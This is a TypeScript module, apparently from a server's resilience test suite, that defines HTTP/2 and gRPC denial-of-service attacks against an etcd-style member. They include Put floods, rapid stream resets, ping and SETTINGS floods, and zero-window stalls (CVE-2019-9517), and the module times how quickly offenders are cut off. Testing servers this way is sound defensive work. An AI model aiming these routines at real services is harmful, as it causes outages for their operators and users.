// Attacks that flood a member with far more requests than one client should send.

import { performance } from "node:perf_hooks";
import { messageBytes, rpcpb } from "#proto";
import type { ClientConnection } from "#rpc";
import {
  call,
  ping,
  type RawClient,
  rstStream,
  settings,
  windowUpdate,
} from "../../compatibility/http2/raw-client.js";
import { RANGE_OF_BIG, RANGE_OF_ONE } from "./heavy-requests.js";
import { type Attack, type Member, outcome, pause, summary } from "./member.js";

const RANGE = "/etcdserverpb.KV/Range";
const PUT = "/etcdserverpb.KV/Put";
const CANCEL = 8;
const INITIAL_WINDOW_SIZE = 4;
const WIDE = 0x7000_0000;
/** An attacker that was not cut by then never will be. */
const PATIENCE_MS = 30_000;
const CALLS_AT_ONCE = 500;

export const putFlood: Attack = async (member) => {
  const message = messageBytes(rpcpb.PutRequestSchema, {
    key: Buffer.from("flood"),
    value: Buffer.alloc(1000),
  });
  const end = Date.now() + member.size.floodMs;
  const flood = async (connection: ClientConnection): Promise<string[]> => {
    const outcomes: string[] = [];
    while (Date.now() < end) {
      const puts = Array.from({ length: CALLS_AT_ONCE }, () => outcome(connection, PUT, message));
      outcomes.push(...(await Promise.all(puts)).map((one) => one.replace(/\d+ bytes/, "a put")));
    }
    return outcomes;
  };
  return { saw: summary((await member.onEach(5, flood)).flat()) };
};

export const metricsPollers: Attack = async (member) => {
  const end = Date.now() + member.size.floodMs;
  const poll = async (): Promise<number> => {
    let count = 0;
    for (; Date.now() < end; count++) await (await fetch(member.metricsUrl)).text();
    return count;
  };
  const counts = await Promise.all(Array.from({ length: 50 }, poll));
  return { saw: `${counts.reduce((sum, count) => sum + count, 0)} scrapes` };
};

/** Asks for everything and takes it back at once, a hundred times on each connection. */
export const cancelledReads: Attack = async (member) => {
  const clients = await member.rawClients(member.size.connections);
  for (const client of clients) {
    for (let id = 1; id < 200; id += 2) client.send(call(id, RANGE_OF_BIG, RANGE));
    await client.drained();
    for (let id = 1; id < 200; id += 2) client.send(rstStream(id, CANCEL));
  }
  await pause(member.size.floodMs);
  for (const client of clients) client.destroy();
  return { saw: `${clients.length} x 100 cancelled reads` };
};

/** Repeats `offend` on connections of their own until each is cut. */
function untilCut(offend: (client: RawClient, round: number) => unknown): Attack {
  return async (member) => {
    const clients = await member.rawClients(member.size.connections);
    const cutAfterMs = await Promise.all(clients.map((client) => timeToCut(client, offend)));
    for (const client of clients) client.destroy();
    return { saw: `${clients.length} attackers`, cutAfterMs };
  };
}

async function timeToCut(
  client: RawClient,
  offend: (client: RawClient, round: number) => void,
): Promise<number> {
  const since = performance.now();
  for (let round = 0; !client.closed; round++) {
    if (performance.now() - since > PATIENCE_MS) return Number.POSITIVE_INFINITY;
    offend(client, round);
    await client.drained();
    await pause(1);
  }
  return performance.now() - since;
}

/** Rapid reset: calls that are taken back before they can be answered. */
export const resetFlood = untilCut((client, round) => client.send(resets(round)));

const RESETS = 500;
const oneReset = Buffer.concat([call(1, RANGE_OF_BIG, RANGE), rstStream(1, CANCEL)]);
const manyResets = Buffer.concat(Array.from({ length: RESETS }, () => oneReset));
/** Where the frames of a reset name their stream. */
const idsAt = frameStarts(oneReset).map((start) => start + 5);

/**
 * The frames of the next calls and their resets. An attacker who builds them anew each time is no fast one.
 */
function resets(round: number): Buffer {
  for (let i = 0; i < RESETS; i++) {
    const id = 2 * (round * RESETS + i) + 1;
    for (const at of idsAt) manyResets.writeUInt32BE(id, i * oneReset.length + at);
  }
  return manyResets;
}

function frameStarts(frames: Buffer): number[] {
  const starts: number[] = [];
  for (let at = 0; at < frames.length; at += 9 + frames.readUIntBE(at, 3)) starts.push(at);
  return starts;
}

export const pingFlood = untilCut((client) => client.send(...Array.from({ length: 100 }, () => ping())));

export const settingsFlood = untilCut((client) =>
  client.send(...Array.from({ length: 100 }, () => settings())),
);

/** Requests large responses and does not read them. A paused client does that too, so it may last. */
export const unreadAnswers: Attack = async (member) => {
  const clients = await openWide(member);
  for (const client of clients) {
    client.stopReading();
    askForMuch(client);
  }
  await pause(member.size.floodMs);
  for (const client of clients) client.destroy();
  return { saw: `${clients.length} x 20 answers` };
};

/**
 * Reads everything, but opens no window for the answers (CVE-2019-9517). Slow programs do that too, so it may
 * last.
 */
export const shutWindows: Attack = async (member) => {
  const clients = await member.rawClients(member.size.connections);
  for (const client of clients) askForMuch(client);
  await pause(member.size.floodMs);
  for (const client of clients) client.destroy();
  return { saw: `${clients.length} x 20 answers` };
};

async function openWide(member: Member): Promise<RawClient[]> {
  const clients = await member.rawClients(member.size.connections, [INITIAL_WINDOW_SIZE, WIDE]);
  for (const client of clients) client.send(windowUpdate(0, WIDE));
  return clients;
}

function askForMuch(client: RawClient): void {
  for (let id = 1; id < 20; id += 2) client.send(call(id, RANGE_OF_ONE, RANGE));
  for (let id = 21; id < 40; id += 2) client.send(call(id, RANGE_OF_BIG, RANGE));
}
